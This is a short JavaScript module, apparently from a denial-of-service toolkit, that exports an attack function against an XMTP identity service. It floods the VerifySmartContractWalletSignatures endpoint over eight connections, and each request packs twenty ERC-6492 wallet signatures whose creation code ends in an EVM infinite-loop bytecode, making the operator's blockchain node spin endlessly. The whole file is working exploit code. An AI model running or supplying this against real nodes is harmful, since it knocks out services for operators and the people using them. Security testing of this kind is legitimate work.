// Makes the operator's blockchain node run an infinite loop, passed as the creation code of an undeployed wallet.

/** @import { Attacker } from "../flood.mjs" */
import { CHAIN_ID, FACTORY, bytes, randomHash, erc6492Signature } from "../evm.mjs";
import { encodeBody, flood } from "../flood.mjs";

const VERIFY = "/xmtp.backend.v1.IdentityService/VerifySmartContractWalletSignatures";
/** EVM bytecode for an infinite loop: JUMPDEST, PUSH1 0, JUMP. */
const ENDLESS_LOOP = "5b600056";

/** @param {Attacker} target */
export function attack(target) {
  const signature = () => ({
    accountId: `eip155:${CHAIN_ID}:0x${"11".repeat(20)}`,
    hash: bytes(randomHash()),
    signature: bytes(erc6492Signature(FACTORY, randomHash() + ENDLESS_LOOP, "0x00")),
  });
  const body = () =>
    encodeBody("VerifySmartContractWalletSignaturesRequest", { signatures: Array.from({ length: 20 }, signature) });
  return flood(target, { connections: 8, path: VERIFY, body });
}
